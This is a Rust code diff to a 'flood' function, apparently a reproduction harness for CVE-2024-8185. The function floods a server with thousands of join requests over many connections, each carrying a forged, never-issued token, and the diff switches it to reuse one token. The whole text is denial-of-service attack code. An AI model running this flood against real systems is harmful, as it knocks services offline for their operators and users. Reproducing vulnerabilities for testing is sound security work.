@@ -1,4 +1,4 @@
-//! Requests to join by the thousand (CVE-2024-8185), each with a token that was never issued.
+//! Requests to join by the thousand (CVE-2024-8185), with a token that was never issued.
 
 use std::collections::BTreeMap;
 
@@ -20,10 +20,13 @@ pub async fn flood(
     connections: usize,
     each: usize,
 ) -> BTreeMap<String, usize> {
+    // About as large as a request to join may be.
+    let token = format!("wardj1.{}", hex::encode(random_bytes()));
+
     let mut answers = BTreeMap::new();
     for _ in 0..connections {
         let requests = raw_http::connect(address, config.clone()).await;
-        let requests_to_join = (0..each).map(|_| request_join(requests.clone()));
+        let requests_to_join = (0..each).map(|_| request_join(requests.clone(), &token));
         for reason in futures::future::join_all(requests_to_join).await {
             *answers.entry(reason).or_default() += 1;
         }
@@ -31,12 +34,10 @@ pub async fn flood(
     answers
 }
 
-async fn request_join(mut requests: SendRequest<Full<Bytes>>) -> String {
+async fn request_join(mut requests: SendRequest<Full<Bytes>>, token: &str) -> String {
     if requests.ready().await.is_err() {
         return "cut off".to_owned();
     }
-    // About as large as a request to join may be.
-    let token = format!("wardj1.{}", hex::encode(random_bytes()));
     let body = raw_http::message(&raw_http::field(1, token.as_bytes()));
     let answer = raw_http::send(&mut requests, raw_http::call(JOIN, body)).await;
     let status = answer.status.map(|status| status.to_string());
